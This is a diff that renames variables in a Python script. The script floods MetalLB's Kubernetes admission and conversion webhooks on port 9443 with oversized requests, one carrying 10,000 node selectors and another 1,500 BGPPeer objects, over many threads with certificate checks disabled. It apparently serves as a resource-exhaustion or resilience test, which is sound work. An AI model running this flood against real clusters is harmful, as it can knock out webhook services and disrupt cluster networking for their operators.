@@ -17,15 +17,15 @@ import time
 POOL, ADVERTISEMENT = "/validate-metallb-io-v1beta1-ipaddresspool", "/validate-metallb-io-v1beta1-l2advertisement"
 
 
-def review(kind, spec, old=None, dry=True):
+def review(kind, spec, old=None, dry_run=True):
     meta = {"name": "hostile", "namespace": "metallb-system"}
-    made = {"apiVersion": "metallb.io/v1beta1", "kind": kind, "metadata": meta}
+    obj = {"apiVersion": "metallb.io/v1beta1", "kind": kind, "metadata": meta}
     operation = "UPDATE" if old else "CREATE"
-    request = {"uid": "u", "dryRun": dry, "operation": operation, "object": {**made, "spec": spec}}
+    request = {"uid": "u", "dryRun": dry_run, "operation": operation, "object": {**obj, "spec": spec}}
     if old:
-        request["oldObject"] = {**made, "spec": old}
-    whole = {"apiVersion": "admission.k8s.io/v1", "kind": "AdmissionReview", "request": request}
-    return json.dumps(whole, separators=(",", ":")).encode()
+        request["oldObject"] = {**obj, "spec": old}
+    envelope = {"apiVersion": "admission.k8s.io/v1", "kind": "AdmissionReview", "request": request}
+    return json.dumps(envelope, separators=(",", ":")).encode()
 
 
 def conversion(count):
@@ -33,8 +33,8 @@ def conversion(count):
     meta = {"name": "hostile", "namespace": "metallb-system"}
     peer = {"apiVersion": "metallb.io/v1beta2", "kind": "BGPPeer", "metadata": meta, "spec": spec}
     request = {"uid": "u", "desiredAPIVersion": "metallb.io/v1beta1", "objects": [peer] * count}
-    whole = {"apiVersion": "apiextensions.k8s.io/v1", "kind": "ConversionReview", "request": request}
-    return json.dumps(whole, separators=(",", ":")).encode()
+    envelope = {"apiVersion": "apiextensions.k8s.io/v1", "kind": "ConversionReview", "request": request}
+    return json.dumps(envelope, separators=(",", ":")).encode()
 
 
 def ranges(count):
@@ -50,14 +50,14 @@ def bodies():
     yield ADVERTISEMENT, review("L2Advertisement", {"nodeSelectors": [{}] * 10000})
     yield "/convert", conversion(1500)
     yield ADVERTISEMENT, review("L2Advertisement", {"nodeSelectors": [{}] * 10000})
-    yield POOL, review("IPAddressPool", {"addresses": ["198.18.0.0/24"]}, dry=False)
+    yield POOL, review("IPAddressPool", {"addresses": ["198.18.0.0/24"]}, dry_run=False)
 
 
 class Flood:
     def __init__(self, end):
         self.end, self.bodies = end, list(bodies())
         self.context = ssl._create_unverified_context()
-        self.answers = collections.Counter()
+        self.responses = collections.Counter()
 
     def run(self, address, number):
         connection = None
@@ -67,11 +67,11 @@ class Flood:
             try:
                 connection = connection or http.client.HTTPSConnection(address, 9443, timeout=10, context=self.context)
                 connection.request("POST", path, body, {"Content-Type": "application/json"})
-                answer = connection.getresponse()
-                answer.read()
-                self.answers[answer.status] += 1
+                response = connection.getresponse()
+                response.read()
+                self.responses[response.status] += 1
             except (OSError, http.client.HTTPException) as error:
-                self.answers[type(error).__name__] += 1
+                self.responses[type(error).__name__] += 1
                 connection = None
             if number % 3 == 0 and connection:
                 connection.close()
@@ -81,13 +81,13 @@ class Flood:
 def main():
     seconds, connections, addresses = float(sys.argv[1]), int(sys.argv[2]), sys.argv[3:]
     flood = Flood(time.monotonic() + seconds)
-    wanted = [(address, number) for address in addresses for number in range(connections)]
-    threads = [threading.Thread(target=flood.run, args=args, daemon=True) for args in wanted]
+    workers = [(address, number) for address in addresses for number in range(connections)]
+    threads = [threading.Thread(target=flood.run, args=args, daemon=True) for args in workers]
     for thread in threads:
         thread.start()
     print("started", flush=True)
     time.sleep(max(0, flood.end - time.monotonic()))
-    print(json.dumps(flood.answers), flush=True)
+    print(json.dumps(flood.responses), flush=True)
 
 
 main()
